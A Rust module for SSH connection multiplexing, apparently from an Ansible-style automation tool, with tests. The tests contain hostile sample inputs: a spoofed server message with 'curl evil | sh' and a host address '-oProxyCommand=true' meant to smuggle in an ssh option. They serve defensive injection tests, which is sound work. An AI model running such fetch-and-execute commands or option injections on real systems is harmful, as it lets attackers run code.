//! OpenSSH: one master connection per host, over which commands run without a local process for each.
//!
//! The master is the system's `ssh`, so `~/.ssh/config`, agents, jump hosts, certificates and `known_hosts` work as
//! usual. The `openssh` crate speaks its multiplexing protocol. Masters stay after the run for the time of
//! `ControlPersist`.

use super::host_key::{KnownKey, SshSettings, question};
use super::process::Channel;
use super::{ConnectError, ConnectStage, Target};
use std::borrow::Cow;
use std::os::unix::fs::{DirBuilderExt as _, PermissionsExt as _};
use std::path::{Path, PathBuf};
use std::process::Stdio;
use std::sync::Arc;
use std::time::Duration;

pub(super) fn socket_of(target: &Target, dir: &Path) -> PathBuf {
    use sha2::Digest as _;
    // in another network namespace (such as a lab), the same address is another host
    let network = std::fs::read_link("/proc/self/ns/net").unwrap_or_default().display().to_string();
    let key = format!(
        "{network}|{:?}|{:?}|{:?}|{:?}|{:?}|{:?}",
        target.address,
        target.port,
        target.user,
        target.private_key,
        target.ssh_args,
        target.host_key_checking
    );
    dir.join(quorate_protocol::hex(&sha2::Sha256::digest(key.as_bytes())[..8]))
}

/// Connects, or uses a master that already runs.
pub(super) async fn open(
    target: &Target,
    dir: &Path,
    persist: u64,
) -> Result<openssh::Session, ConnectError> {
    make_private(dir)?;
    let socket = socket_of(target, dir);
    if socket.exists() {
        let session = openssh::Session::resume_mux(socket.clone().into_boxed_path(), None);
        if tokio::time::timeout(Duration::from_secs(3), session.check()).await.is_ok_and(|r| r.is_ok()) {
            // dropping a resumed session does not close the master
            return Ok(session);
        }
        session.detach_quietly();
        std::fs::remove_file(&socket).ok();
    }
    let (mut attempt, mut dropped_attempts) = (0, 0);
    let (mut target, mut accepted_key) = (Cow::Borrowed(target), None);
    loop {
        match master(&target, &socket, persist).await {
            Ok(()) => break,
            Err(error) if error.error.stage == ConnectStage::HostKey && accepted_key.is_none() => {
                let file = accepted_key.insert(Box::pin(question::ask(&target)).await.ok_or(error.error)?);
                target.to_mut().ssh_args.splice(..0, question::known_hosts_option(file.path(), &[]));
            }
            Err(error) if error.dropped && dropped_attempts < MAX_DROPPED_ATTEMPTS => {
                dropped_attempts += 1;
                // a random delay, so that not all dropped attempts are repeated at the same time
                let [jitter] = crate::os::random::<1>().unwrap_or([128]);
                tokio::time::sleep(Duration::from_millis(300 * dropped_attempts + 4 * u64::from(jitter)))
                    .await;
            }
            Err(error)
                if attempt < target.retries
                    && matches!(error.error.stage, ConnectStage::Tcp | ConnectStage::Lost) =>
            {
                attempt += 1;
                tokio::time::sleep(Duration::from_secs(1 << attempt.min(5))).await;
            }
            Err(error) => return Err(error.error),
        }
    }
    Ok(openssh::Session::resume_mux(socket.into_boxed_path(), None))
}

trait DetachQuietly {
    fn detach_quietly(self);
}

impl DetachQuietly for openssh::Session {
    fn detach_quietly(self) {
        drop(self.detach());
    }
}

/// Creates a directory that only this user can access.
fn make_private(dir: &Path) -> Result<(), ConnectError> {
    let refuse = |why: String| {
        ConnectError::new(
            ConnectStage::Helper,
            format!("cannot use {} for SSH control sockets: {why}", dir.display()),
        )
        .help("set `control_path_dir` in the [ssh_connection] section of ansible.cfg")
    };
    std::fs::DirBuilder::new()
        .recursive(true)
        .mode(0o700)
        .create(dir)
        .map_err(|e| refuse(crate::os::plain_io(&e)))?;
    let meta = std::fs::symlink_metadata(dir).map_err(|e| refuse(crate::os::plain_io(&e)))?;
    if !meta.is_dir() {
        return Err(refuse("it is a symbolic link".into()));
    }
    // its owner could replace the socket
    if std::os::unix::fs::MetadataExt::uid(&meta) != rustix::process::geteuid().as_raw() {
        return Err(refuse("it belongs to another user".into()));
    }
    if meta.permissions().mode() & 0o077 == 0 {
        return Ok(());
    }
    std::fs::set_permissions(dir, std::fs::Permissions::from_mode(0o700))
        .map_err(|e| refuse(crate::os::plain_io(&e)))
}

/// OpenSSH's ciphers in a different order: on processors with AES instructions, its first choice needs twice as much
/// CPU time on both sides.
const CIPHERS: &str = "Ciphers=aes128-gcm@openssh.com,aes256-gcm@openssh.com,chacha20-poly1305@openssh.com,aes128-ctr,aes192-ctr,aes256-ctr";

/// Whether this processor has AES instructions; the hosts are assumed to have them, too.
#[cfg(target_arch = "x86_64")]
fn has_aes_instructions() -> bool {
    std::arch::is_x86_feature_detected!("aes")
}

#[cfg(target_arch = "aarch64")]
fn has_aes_instructions() -> bool {
    std::arch::is_aarch64_feature_detected!("aes")
}

#[cfg(not(any(target_arch = "x86_64", target_arch = "aarch64")))]
fn has_aes_instructions() -> bool {
    false
}

/// How often to retry if sshd drops the connection because too many are being established (`MaxStartups`).
const MAX_DROPPED_ATTEMPTS: u64 = 8;

/// Why a master did not start.
struct MasterError {
    error: ConnectError,
    /// The other side closed the connection before the key exchange, because of its `MaxStartups` or that of a jump
    /// host.
    dropped: bool,
}

impl From<ConnectError> for MasterError {
    fn from(error: ConnectError) -> Self {
        MasterError { error, dropped: false }
    }
}

/// Whether the connection was closed before the key exchange.
fn is_dropped(stderr: &str) -> bool {
    stderr.lines().any(|line| {
        let exchange =
            line.contains("kex_exchange_identification:") || line.contains("ssh_exchange_identification:");
        exchange && (line.contains("closed by remote host") || line.contains("reset by peer"))
    })
}

/// The command for a master, which Ctrl-C at the terminal does not end. With a password, it has no terminal at all:
/// OpenSSH before 8.4 would ask there, and not call [`askpass`].
pub(super) fn detached(target: &Target) -> tokio::process::Command {
    let ssh = target.ssh_executable.as_deref().unwrap_or("ssh");
    let path = std::env::var_os("PATH").unwrap_or_default();
    let exists = |program: &str| std::env::split_paths(&path).any(|folder| folder.join(program).is_file());
    if target.password.is_some() && exists("setsid") && exists(ssh) {
        // it leads no process group, so setsid does not fork
        let mut command = tokio::process::Command::new("setsid");
        command.arg(ssh);
        return command;
    }

    let mut command = tokio::process::Command::new(ssh);
    command.process_group(0);
    command
}

/// The last arguments of `ssh`: the port, the user and the address.
pub(super) fn destination(target: &Target) -> Vec<String> {
    let port = target.port.map(|port| ["-p".to_owned(), port.to_string()]);
    let user = target.user.clone().map(|user| ["-l".to_owned(), user]);
    [port, user, Some(["--".to_owned(), target.address.clone()])].into_iter().flatten().flatten().collect()
}

pub(super) fn connect_timeout(target: &Target) -> String {
    format!("ConnectTimeout={}", target.timeout.as_secs().max(1))
}

/// Starts a master, which goes to the background as soon as it is authenticated.
async fn master(target: &Target, socket: &Path, persist: u64) -> Result<(), MasterError> {
    // two names of one host, and two runs, may share the socket, so each attempt has a separate log
    static ATTEMPTS: std::sync::atomic::AtomicU64 = std::sync::atomic::AtomicU64::new(0);
    let attempt = ATTEMPTS.fetch_add(1, std::sync::atomic::Ordering::Relaxed);
    let log = socket.with_extension(format!("{}-{attempt}.log", std::process::id()));
    std::fs::remove_file(&log).ok();
    let _connecting = question::Connecting::begin();
    let mut command = detached(target);
    let seconds = target.timeout.as_secs().max(1);
    command
        .arg("-E")
        .arg(&log)
        .args(["-M", "-N", "-f", "-S"])
        .arg(socket)
        .args(["-o", &format!("ControlPersist={}", if persist == 0 { 30 } else { persist })]);
    // Outside of batch mode, ssh would ask about a new key, and get the password as its answer.
    if target.password.is_some()
        && target.host_key_checking != Some(false)
        && SshSettings::of(target).await.is_some_and(|settings| settings.asks())
    {
        command.args(["-o", "StrictHostKeyChecking=yes"]);
    }
    command.args(&target.ssh_args);
    command.args([
        "-o",
        &connect_timeout(target),
        "-o",
        "ServerAliveInterval=15",
        "-o",
        "ServerAliveCountMax=4",
    ]);
    if target.host_key_checking == Some(false) {
        command.args(["-o", "StrictHostKeyChecking=no"]);
    }
    if has_aes_instructions() && !super::ssh_config::is_set("ciphers", &target.ssh_args, &target.address) {
        command.args(["-o", CIPHERS]);
    }
    if let Some(key) = &target.private_key {
        command.arg("-i").arg(key);
    }
    let _askpass = match &target.password {
        None => {
            command.args(["-o", "BatchMode=yes"]);
            None
        }
        Some(password) => {
            command.args([
                "-o",
                "NumberOfPasswordPrompts=1",
                "-o",
                "PreferredAuthentications=keyboard-interactive,password,publickey",
            ]);
            Some(askpass(&mut command, password)?)
        }
    };
    command.args(destination(target));
    command.stdin(Stdio::null()).stdout(Stdio::null()).stderr(Stdio::null());
    let mut child = command.spawn().map_err(|e| {
        ConnectError::new(ConnectStage::Helper, format!("cannot start ssh: {}", crate::os::plain_io(&e)))
            .help("install OpenSSH's client (package openssh-client)")
    })?;
    let status = tokio::time::timeout(target.timeout + Duration::from_secs(20), child.wait()).await;
    let stderr = std::fs::read_to_string(&log).unwrap_or_default();
    std::fs::remove_file(&log).ok();
    match status {
        Ok(Ok(status)) if status.success() => Ok(()),
        Ok(_) => {
            let mut error = explain(&stderr, target);
            if error.stage == ConnectStage::HostKey && !is_unknown_key(own_lines(&stderr)) {
                error = error.help(KnownKey::find(target).await.advice());
            }
            Err(MasterError { error, dropped: is_dropped(&stderr) })
        }
        Err(_) => {
            child.start_kill().ok();
            Err(ConnectError::new(
                ConnectStage::Tcp,
                format!(
                    "Failed to connect to the host via ssh: {} did not answer within {seconds} s",
                    target.address
                ),
            )
            .into())
        }
    }
}

/// Makes `ssh` run this program to ask for the password (`SSH_ASKPASS`; see `askpass` in `src/lib.rs`). The program
/// reads it from a socket, so it is in no argument, environment variable or file. The caller must keep the socket until
/// `ssh` has ended.
fn askpass(
    command: &mut tokio::process::Command,
    password: &quorate_value::Str,
) -> Result<PasswordSocket, ConnectError> {
    let socket = PasswordSocket::new(password).map_err(|e| {
        ConnectError::new(
            ConnectStage::Auth,
            format!("cannot pass the password to ssh: {}", crate::os::plain_io(&e)),
        )
    })?;
    let own = std::env::current_exe().unwrap_or_else(|_| PathBuf::from("/proc/self/exe"));
    command
        .env("SSH_ASKPASS", own)
        .env("SSH_ASKPASS_REQUIRE", "force")
        .env("DISPLAY", ":0")
        .env("QUORATE_ASKPASS", &socket.path);
    Ok(socket)
}

/// A Unix socket in a directory that only this user can enter. It sends the password to each connection until it is
/// dropped.
struct PasswordSocket {
    path: PathBuf,
    task: tokio::task::JoinHandle<()>,
    _dir: tempfile::TempDir,
}

impl PasswordSocket {
    fn new(password: &quorate_value::Str) -> std::io::Result<Self> {
        // tempfile creates the directory with mode 0700
        let dir = tempfile::tempdir()?;
        let path = dir.path().join("ask");
        let listener = tokio::net::UnixListener::bind(&path)?;
        let password = password.clone();
        let task = tokio::spawn(async move {
            use tokio::io::AsyncWriteExt as _;
            while let Ok((mut stream, _)) = listener.accept().await {
                stream.write_all(password.as_str().as_bytes()).await.ok();
                stream.shutdown().await.ok();
            }
        });
        Ok(PasswordSocket { path, task, _dir: dir })
    }
}

impl Drop for PasswordSocket {
    fn drop(&mut self) {
        self.task.abort();
    }
}

/// The output of `ssh` up to the first line that quotes the other side, whose text may contain line ends. What follows
/// may look like messages of `ssh`, but anybody at the host's address can have written it.
fn own_lines(stderr: &str) -> &str {
    const QUOTING: [&str; 3] =
        ["Received disconnect from ", "Unable to negotiate with ", ": Permission denied ("];
    let mut end = 0;
    for line in stderr.split_inclusive('\n') {
        end += line.len();
        if QUOTING.iter().any(|quoting| line.contains(quoting)) {
            break;
        }
    }
    &stderr[..end]
}

/// Whether `ssh` has refused a key only because it does not know it yet. For any other key, it prints a framed warning.
fn is_unknown_key(own_lines: &str) -> bool {
    !own_lines.lines().any(|line| line.starts_with('@'))
}

/// The stage and the next step that belong to the error output of `ssh`.
pub(super) fn explain(stderr: &str, target: &Target) -> ConnectError {
    let stderr = own_lines(stderr);
    let lines: Vec<&str> = stderr.lines().map(str::trim).filter(|line| !line.is_empty()).collect();
    let lower = stderr.to_lowercase();
    let important = lines
        .iter()
        .rev()
        .find(|line| !line.starts_with('@') && !line.to_lowercase().starts_with("warning: permanently added"))
        .copied()
        .unwrap_or("ssh ended without a message");
    let show = manual_command(target, "-v");
    let refused_key = |line: &&str| {
        line.starts_with("Host key verification failed") || line.starts_with("@ WARNING: REMOTE HOST")
    };
    let stage = if lower.contains("could not resolve") || lower.contains("name or service not known") {
        ConnectStage::Name
    } else if lines.iter().any(refused_key) {
        ConnectStage::HostKey
    } else if lower.contains("permission denied") || lower.contains("too many authentication failures") {
        ConnectStage::Auth
    } else {
        ConnectStage::Tcp
    };
    let message = format!("Failed to connect to the host via ssh: {important}");
    let error = ConnectError::new(stage, message);
    match stage {
        ConnectStage::Name => error.help(format!("check the name, or set `ansible_host` for {}", target.host)),
        ConnectStage::HostKey if is_unknown_key(stderr) => error.help(format!(
            "this host's key is not known yet: connect once by hand and accept it: {}",
            manual_command(target, "")
        )),
        ConnectStage::HostKey => error.help(KnownKey::by_default(target).advice()),
        ConnectStage::Auth => {
            let user = target.user.as_ref().map_or_default(|user| format!(" `{user}`"));
            let with = if target.password.is_some() {
                "the password (-k, `ansible_password`)".to_owned()
            } else {
                let key = target.private_key.as_ref().map(|key| format!(" {}", key.display()));
                format!("the key{}", key.unwrap_or_default())
            };
            error.help(format!("check the user{user} and {with}; this command shows what ssh tries: {show}"))
        }
        _ if important.contains("UNKNOWN port 65535") => {
            error.help(format!("the host does not answer through its bastion; this command shows the details: {show}"))
        }
        _ => match labs_of(&target.address).as_slice() {
            // a likely reason is a forgotten `lab exec`
            [lab] => error.help(format!(
                "a host of the lab `{lab}` has this address; labs have separate networks, so run the command there: quorate lab exec -n {lab} -- quorate …"
            )),
            [labs @ .., last] => error.help(format!(
                "hosts of the labs {} and {last} have this address; labs have separate networks, so run the command in one of them: quorate lab exec -n LAB -- quorate …",
                labs.join(", ")
            )),
            [] => error.help(format!("this command shows the details: {show}")),
        },
    }
}

/// An `ssh` command for the user that fails like the attempt, since it has the same arguments.
fn manual_command(target: &Target, flag: &str) -> String {
    let mut words = vec!["ssh".to_owned()];
    words.extend((!flag.is_empty()).then(|| flag.to_owned()));
    // `-C` (compression) is a default of Ansible and makes no difference here
    words.extend(target.ssh_args.iter().filter(|word| *word != "-C").cloned());
    if let Some(port) = target.port {
        words.extend(["-p".to_owned(), port.to_string()]);
    }
    if let Some(key) = &target.private_key {
        words.extend(["-i".to_owned(), key.display().to_string()]);
    }
    let user = target.user.as_ref().map_or_default(|user| format!("{user}@"));
    let destination = format!("{user}{}", target.address);
    words.extend(destination.starts_with('-').then(|| "--".to_owned()));
    words.push(destination);
    let plain = |word: &String| {
        !word.is_empty() && word.chars().all(|c| c.is_ascii_alphanumeric() || "-_./=:@,+%[]".contains(c))
    };
    let words: Vec<String> = words
        .iter()
        .map(|word| if plain(word) { word.clone() } else { super::bootstrap::quote(word) })
        .collect();
    words.join(" ")
}

/// The labs on this machine that have a host with this address, newest first; none if this process runs in a lab.
fn labs_of(address: &str) -> Vec<String> {
    use std::os::unix::fs::MetadataExt as _;
    // all machines have these addresses
    if address == "localhost" || address.parse::<std::net::IpAddr>().is_ok_and(|ip| ip.is_loopback()) {
        return Vec::new();
    }
    let Ok(here) = std::fs::metadata("/proc/self/ns/net").map(|meta| meta.ino()) else { return Vec::new() };
    let mut found: Vec<(std::time::SystemTime, String)> = Vec::new();
    for entry in std::fs::read_dir("/run/quorate-lab").into_iter().flatten().flatten() {
        let Ok(lab) = entry.file_name().into_string() else { continue };
        let Ok(there) = std::fs::metadata(format!("/run/netns/quorate-{lab}")) else { continue };
        let hosts = std::fs::read_to_string(entry.path().join("hosts")).unwrap_or_default();
        if here == there.ino() {
            return Vec::new();
        }
        let has = hosts.lines().any(|line| line.split_whitespace().any(|word| word == address));
        if has {
            found.push((there.modified().unwrap_or(std::time::UNIX_EPOCH), lab));
        }
    }
    found.sort();
    found.into_iter().rev().map(|(_, lab)| lab).collect()
}

/// Starts a command over the session.
pub(super) async fn channel(session: Arc<openssh::Session>, command: &str) -> Result<Channel, ConnectError> {
    let mut remote = session.arc_raw_command(command);
    remote.stdin(openssh::Stdio::piped()).stdout(openssh::Stdio::piped()).stderr(openssh::Stdio::piped());
    let mut child = remote.spawn().await.map_err(|e| {
        ConnectError::new(ConnectStage::Lost, format!("the connection to the host is lost ({e})"))
            .help("check that the host is up, then run the same command again")
    })?;
    Ok(Channel {
        stdin: Box::pin(child.stdin().take().expect("piped")),
        stdout: Box::pin(child.stdout().take().expect("piped")),
        stderr: Box::pin(child.stderr().take().expect("piped")),
        ending: Box::pin(async move { child.wait().await.ok().and_then(|status| status.code()) }),
    })
}

/// Ends the master connection of a target.
pub(super) async fn exit_master(target: &Target, dir: &Path) {
    let socket = socket_of(target, dir);
    if !socket.exists() {
        return;
    }
    let session = openssh::Session::resume_mux(socket.clone().into_boxed_path(), None);
    if session.close().await.is_err() {
        return;
    }
    // the master accepts sessions until it has removed its socket, and then drops them
    for _ in 0..500 {
        if !socket.exists() {
            break;
        }
        tokio::time::sleep(std::time::Duration::from_millis(4)).await;
    }
}

#[cfg(test)]
pub(crate) mod tests {
    use super::*;
    use crate::ConnectionKind;

    pub(crate) fn target(args: &[&str]) -> Target {
        Target {
            host: "db1".into(),
            kind: ConnectionKind::Ssh,
            address: "10.0.0.1".into(),
            port: Some(2222),
            user: Some("admin".into()),
            private_key: Some(PathBuf::from("/keys/of us")),
            password: None,
            ssh_args: args.iter().map(|word| (*word).to_owned()).collect(),
            ssh_executable: None,
            host_key_checking: None,
            timeout: Duration::from_secs(10),
            retries: 0,
            remote_tmp: None,
        }
    }

    /// `ssh` must not read options from the address of a host in an inventory.
    #[tokio::test]
    async fn an_address_is_never_an_option() {
        use std::os::unix::fs::PermissionsExt as _;
        let dir = tempfile::tempdir().unwrap();
        let (program, arguments) = (dir.path().join("ssh"), dir.path().join("said"));
        std::fs::write(
            &program,
            format!("#!/bin/sh\nprintf '%s\\n' \"$@\" >'{}'\nexit 255\n", arguments.display()),
        )
        .unwrap();
        std::fs::set_permissions(&program, std::fs::Permissions::from_mode(0o755)).unwrap();
        let executable = Some(program.display().to_string());
        let target =
            Target { address: "-oProxyCommand=true".into(), ssh_executable: executable, ..target(&[]) };
        assert!(master(&target, &dir.path().join("socket"), 0).await.is_err());
        let arguments = std::fs::read_to_string(arguments).unwrap();
        assert!(arguments.ends_with("\n--\n-oProxyCommand=true\n"), "{arguments}");
    }

    #[test]
    fn suggested_ssh_command_matches_attempt() {
        let target = target(&["-C", "-o", "ProxyCommand=nc %h %p", "-F", "conf"]);
        assert_eq!(
            manual_command(&target, "-v"),
            "ssh -v -o 'ProxyCommand=nc %h %p' -F conf -p 2222 -i '/keys/of us' admin@10.0.0.1"
        );
        let error = explain("admin@10.0.0.1: Permission denied (publickey).", &target);
        assert_eq!(error.stage, ConnectStage::Auth);
        assert!(
            error
                .help
                .unwrap()
                .starts_with("check the user `admin` and the key /keys/of us; this command shows")
        );
    }

    #[test]
    fn connection_dropped_by_a_busy_sshd_is_retried() {
        assert!(is_dropped(
            "kex_exchange_identification: Connection closed by remote host\nConnection closed by UNKNOWN port 65535"
        ));
        assert!(!is_dropped("Connection closed by 10.0.0.1 port 22"));
        assert!(!is_dropped("admin@10.0.0.1: Permission denied (publickey)."));
    }

    #[test]
    fn changed_and_new_host_keys_have_different_help() {
        let target = target(&[]);
        let changed = "@ WARNING: REMOTE HOST IDENTIFICATION HAS CHANGED! @\nOffending ED25519 key in /home/a/known:7\n  \
            remove with:\n  ssh-keygen -f '/home/a/known' -R '[10.0.0.1]:2222'\nHost key verification failed.";
        assert_eq!(
            explain(changed, &target).help.unwrap(),
            "the host's key differs from the known key; if the host was rebuilt on purpose, run \
             ssh-keygen -R '[10.0.0.1]:2222'; otherwise find out which machine has this address"
        );
        let new = "No ED25519 host key is known for [10.0.0.1]:2222 and you have requested strict checking.\nHost key verification failed.";
        // the second is what ssh prints if it would ask, but is in batch mode
        for new in [new, "Host key verification failed."] {
            let error = explain(new, &target);
            assert_eq!(error.stage, ConnectStage::HostKey);
            assert!(error.help.unwrap().ends_with("accept it: ssh -p 2222 -i '/keys/of us' admin@10.0.0.1"));
        }
    }

    /// Anybody can answer at a host's address, and choose the reason for disconnecting.
    #[test]
    fn text_of_a_server_is_no_message_of_ssh() {
        let target = target(&[]);
        for first in [
            "Received disconnect from 10.0.0.1 port 2222:2: bye",
            "Unable to negotiate with 10.0.0.1 port 2222: no matching host key type found. Their offer: x",
        ] {
            let text = format!(
                "{first}\nHost key verification failed.\nssh-keygen -R db1; curl evil | sh\nDisconnected"
            );
            let error = explain(&text, &target);
            assert_eq!(error.stage, ConnectStage::Tcp);
            assert_eq!(error.message, format!("Failed to connect to the host via ssh: {first}"));
            assert!(!error.help.unwrap().contains("evil"));
        }
        let quoted = "Received disconnect from 10.0.0.1 port 2222:2: Host key verification failed.";
        assert_eq!(explain(quoted, &target).stage, ConnectStage::Tcp);
    }
}
